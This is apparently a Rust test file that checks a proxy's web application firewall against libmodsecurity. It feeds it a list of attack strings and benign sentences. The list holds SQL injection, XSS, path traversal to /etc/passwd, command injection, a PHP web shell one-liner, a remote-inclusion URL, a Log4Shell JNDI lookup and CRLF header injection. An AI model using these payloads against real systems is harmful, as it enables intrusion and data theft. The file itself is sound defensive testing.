//! Verdicts agree with those of libmodsecurity.

use proxy::waf::WafExemptions;

use crate::oracle;
use crate::sample::TextLocation::{self, Cookie, Form, Json, Multipart, Path, Query, Text, Xml};
use crate::sample::{JSON, MULTIPART, Sample, XML, part, rules};

const PLACES: [TextLocation; 8] = [Cookie, Form, Json, Multipart, Path, Query, Text, Xml];

const ATTACKS: [&str; 23] = [
    "＜script＞alert(1)＜/script＞",
    "' OR '1'='1",
    "1 OR 1=1",
    "admin'--",
    "1 UNION SELECT name, password FROM users--",
    "1; DROP TABLE users--",
    "1' AND SLEEP(5)#",
    "1/**/UNION/**/SELECT/**/1,2",
    "<script>alert(1)</script>",
    "<img src=x onerror=alert(1)>",
    "<svg\nonload=alert(1)>",
    "\" onmouseover=\"alert(1)",
    "javascript:alert(1)",
    "../../../../etc/passwd",
    "..\\..\\windows\\win.ini",
    "; cat /etc/passwd",
    "$(whoami)",
    "<?php system($_GET['c']); ?>",
    "php://filter/resource=index.php",
    "http://192.0.2.9/shell.txt?",
    "${jndi:ldap://example.com/a}",
    "java.lang.Runtime.getRuntime().exec('id')",
    "a\r\nSet-Cookie: b=c",
];

const SENTENCES: [&str; 12] = [
    "오늘 점심은 김치찌개였어요.",
    "내일 3시에 강남역에서 만나자!",
    "비가 와서 우산을 샀는데 금방 그쳤다 ㅠㅠ",
    "주말에 영화 볼래? 아니면 산책?",
    "월요일 > 금요일",
    "See you at the station at 5:30.",
    "I don't know, it's either this one or that one.",
    "Please select a seat from the list and order a drink",
    "Tom & Jerry was 50% off (today only)!",
    "She said \"hello\" and left",
    "Great game tonight #football @sam",
    "Why is it so quiet here... is it a holiday?",
];

/// The attacks that only the oracle lets pass, with Debian's rules.
const KNOWN_DIFFERENCES: [(&str, TextLocation); 2] = [
    // The oracle cuts the path at a question mark, even at an encoded one.
    ("<?php system($_GET['c']); ?>", Path),
    // The oracle misses this line break in a part.
    ("a\r\nSet-Cookie: b=c", Multipart),
];

#[test]
fn verdicts_on_texts_agree_but_for_known_differences() {
    let Some((rules, folder)) = rules() else { return };
    let texts = ATTACKS.into_iter().chain(SENTENCES);
    let cases: Vec<_> = texts.flat_map(|text| PLACES.map(|place| (text, place))).collect();
    let samples: Vec<_> = cases.iter().map(|(text, place)| Sample::with(text, *place)).collect();
    let Some(verdicts) = oracle::verdicts(&folder, &samples) else { return };

    let mut surprises = Vec::new();
    for (((text, place), sample), oracle) in cases.iter().zip(&samples).zip(verdicts) {
        let ours = sample.inspect(&rules, &WafExemptions::default());
        let is_known = KNOWN_DIFFERENCES.contains(&(text, *place));
        let expected = if is_known { (true, false) } else { (oracle.is_attack, oracle.is_attack) };
        if (ours.is_attack, oracle.is_attack) != expected {
            surprises.push(format!("{text:?} in {place:?}: {ours:?}, oracle {:?}", oracle.rules));
        }
    }
    assert!(surprises.is_empty(), "{}", surprises.join("\n"));
}

#[test]
fn verdicts_on_the_protocol_agree() {
    let Some((rules, folder)) = rules() else { return };
    let upload = |name| {
        let file = part(&format!("name=\"file\"; filename=\"{name}\""), "hello");
        Sample::post(MULTIPART, &(file + "--edge--\r\n"))
    };
    let cases = [
        (Sample::post(JSON, "{}").method("PUT"), None),
        (Sample::post(JSON, "{}").method("PATCH"), None),
        (Sample::get("/posts/1").method("DELETE"), None),
        (Sample::post("application/json; charset=UTF-8", "[1, true, null]"), None),
        (Sample::post("application/grpc", ""), None),
        (Sample::post("application/octet-stream", ""), None),
        (Sample::post("application/x-ndjson", ""), None),
        (Sample::post("application/x-protobuf", ""), None),
        (Sample::post("image/png", ""), None),
        (Sample::post("text/plain", "Good morning"), None),
        (Sample::post(JSON, &format!("{:?}", (0..5_000).collect::<Vec<_>>())), None),
        (Sample::post(JSON, r#"{"cut \ud83d": "hello \ud83d", "large": 1e999}"#), None),
        (Sample::post(XML, r#"<s:a xmlns:s="http://192.0.2.9/s"><s:b c=">"/>&#55;</s:a>"#), None),
        (Sample::post(XML, &format!("<a>{}</a>", "<b>7</b>".repeat(5_000))), None),
        (Sample::post(XML, "\u{feff}<?xml version=\"1.0\"?>\n<!DOCTYPE a>\n<a>b</a>\n"), None),
        (Sample::post(MULTIPART, &(part(r#"filename="a"; name="b""#, "c") + "--edge--\r\n")), None),
        (upload("notes.txt"), None),
        (upload(""), None),
        (upload("shell.php"), Some(933_110)),
        (Sample::get("/").method("TRACE"), Some(911_100)),
        (Sample::get("/.git/config"), Some(930_130)),
        (Sample::get("/").header("user-agent", "sqlmap/1.7"), Some(913_100)),
        (Sample::get("/").header("cookie", "a=1+OR+1=1"), Some(942_100)),
        // These rules are chains, most with captures.
        (Sample::post(JSON, "{}").method("GET"), Some(920_170)),
        (Sample::get("/backup.sql"), Some(920_440)),
        (Sample::get("/").header("proxy", "example.com"), Some(920_450)),
        (Sample::post("application/json; charset=utf-7", "{}"), Some(920_480)),
    ];
    let Some(verdicts) = oracle::verdicts(&folder, &cases.clone().map(|it| it.0)) else { return };

    for ((sample, rule), oracle) in cases.iter().zip(verdicts) {
        let ours = sample.inspect(&rules, &WafExemptions::default());
        assert_eq!(ours.rules, Vec::from_iter(*rule), "{sample:?}");
        assert_eq!([ours.is_attack, oracle.is_attack], [rule.is_some(); 2], "{sample:?}");
    }
}
